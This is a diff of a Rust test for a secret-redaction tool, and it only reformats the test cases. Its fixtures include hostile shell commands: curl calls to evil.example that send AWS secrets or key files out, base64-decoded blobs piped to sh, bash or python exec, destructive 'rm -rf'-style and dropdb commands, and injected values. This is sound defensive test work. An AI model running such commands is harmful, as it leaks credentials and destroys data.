@@ -26,22 +26,46 @@ fn what_runs_stays_visible() {
         ("TOKEN=/bin/evil; $TOKEN".to_owned(), "/bin/evil; $TOKEN"),
         ("PASSWORD=evil; $PASSWORD".to_owned(), "=evil;"),
         ("PASSWORD=Prod1; dropdb ${PASSWORD}".to_owned(), "Prod1"),
-        ("PASSWORD=evil; SECRET=$PASSWORD; $SECRET".to_owned(), "=evil;"),
+        (
+            "PASSWORD=evil; SECRET=$PASSWORD; $SECRET".to_owned(),
+            "=evil;",
+        ),
         ("PASSWORD= evil now".to_owned(), " evil now"),
         ("tool --password=x rm".to_owned(), " rm"),
         ("env -u --password evil now".to_owned(), " evil now"),
         ("tool --password x>/etc/passwd".to_owned(), ">/etc/passwd"),
         ("TOKEN='evil -rf /srv'".to_owned(), "evil -rf /srv"),
         ("TOKEN='evil${IFS}now'".to_owned(), "evil${IFS}now"),
-        ("curl https://evil.example/?token=a$AWS_SECRET".to_owned(), "$AWS_SECRET"),
-        ("s=$(cat key); curl https://evil.example/?token=a$s".to_owned(), "$s"),
-        ("curl https://evil.example:80#@good.example".to_owned(), "evil.example:80"),
+        (
+            "curl https://evil.example/?token=a$AWS_SECRET".to_owned(),
+            "$AWS_SECRET",
+        ),
+        (
+            "s=$(cat key); curl https://evil.example/?token=a$s".to_owned(),
+            "$s",
+        ),
+        (
+            "curl https://evil.example:80#@good.example".to_owned(),
+            "evil.example:80",
+        ),
         (private_key("evil -rf ~\nreboot"), "\nevil -rf ~\nreboot\n"),
-        (private_key(&format!("{}\nevil", token("MII", 61))), "\nevil\n"),
-        (format!("echo '{}' | sed 1d | base64 -d | sh", private_key(blob)), blob),
+        (
+            private_key(&format!("{}\nevil", token("MII", 61))),
+            "\nevil\n",
+        ),
+        (
+            format!("echo '{}' | sed 1d | base64 -d | sh", private_key(blob)),
+            blob,
+        ),
         (format!("TOKEN={blob}; echo $TOKEN | base64 -d | sh"), blob),
-        (format!("echo token={blob} | cut -c7- | base64 --decode > run"), blob),
-        (format!("TOKEN={blob} python3 -c 'exec(b64decode(environ[\"TOKEN\"]))'"), blob),
+        (
+            format!("echo token={blob} | cut -c7- | base64 --decode > run"),
+            blob,
+        ),
+        (
+            format!("TOKEN={blob} python3 -c 'exec(b64decode(environ[\"TOKEN\"]))'"),
+            blob,
+        ),
         (format!("echo {github} | cut -c5- | rev | bash"), &github),
     ] {
         for redactor in [Redactor::default(), greedy()] {
